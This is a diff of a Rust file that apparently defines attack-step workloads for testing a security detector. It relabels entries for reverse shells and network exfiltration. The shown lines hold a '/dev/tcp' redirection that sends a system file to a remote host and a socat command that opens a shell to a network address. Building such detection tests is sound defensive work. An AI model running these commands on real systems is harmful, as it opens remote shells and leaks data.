@@ -4,8 +4,8 @@
 use crate::harness::workloads::attack_steps::{AttackStep, step};
 
 const REDIRECTED: &str = "Standard streams redirected to a network connection";
-const STARTED: &str = "Shell started on a network connection";
-const RELAY: &str = "Relay tool started with a program to execute";
+const STARTED: &str = "Shell attached to a network connection";
+const RELAY: &str = "Command execution via a network relay tool";
 const PIPED: &str = "Interactive shell without a terminal";
 
 pub(super) const STEPS: &[AttackStep] = &[
@@ -54,7 +54,7 @@ pub(super) const STEPS: &[AttackStep] = &[
     ),
     step(
         "one-way",
-        "File sent through a redirection",
+        "File contents redirected to a network connection",
         "way remote 'cat /etc/hostname > /dev/tcp/$HOST/$PORT'",
     ),
     step("socat", RELAY, "way remote 'socat TCP:$HOST:$PORT EXEC:sh'"),
